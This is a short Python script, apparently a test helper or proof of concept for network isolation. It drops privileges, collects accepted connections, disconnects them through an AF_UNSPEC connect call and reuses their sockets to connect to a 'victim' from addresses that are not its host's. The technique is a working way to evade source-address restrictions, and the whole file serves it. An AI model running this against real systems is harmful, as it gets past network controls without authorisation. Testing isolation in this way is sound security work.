"""Listens as a user without privileges, and takes orders from its first client. At "accept" it accepts another one. At "connect"
it dissolves those connections, and uses their sockets to call the victim from addresses that are not its host's; then a new one.

Usage: anew.py PORT VICTIM_ADDRESS VICTIM_PORT
"""
import contextlib, ctypes, os, socket, sys

os.chdir("/")
os.setgroups([])
os.setgid(54321)
os.setuid(54321)
listener = socket.create_server(("0.0.0.0", int(sys.argv[1])))
print("ready anew", os.getpid(), flush=True)
for fd in 1, 2:  # the log is root's
    os.dup2(os.open(os.devnull, os.O_WRONLY), fd)
orders, _ = listener.accept()
clients = []
for line in orders.makefile("rb"):
    if line == b"accept\n":
        clients.append(listener.accept()[0])
    else:
        for client in clients:
            assert ctypes.CDLL(None).connect(client.fileno(), bytes(16), 16) == 0  # AF_UNSPEC
            with contextlib.suppress(OSError):  # one that was bound stays where it is
                client.bind(("10.77.0.199", 0))
        for client in clients + [socket.socket()]:
            client.setblocking(False)
            client.connect_ex((sys.argv[2], int(sys.argv[3])))
    orders.sendall(b"done\n")
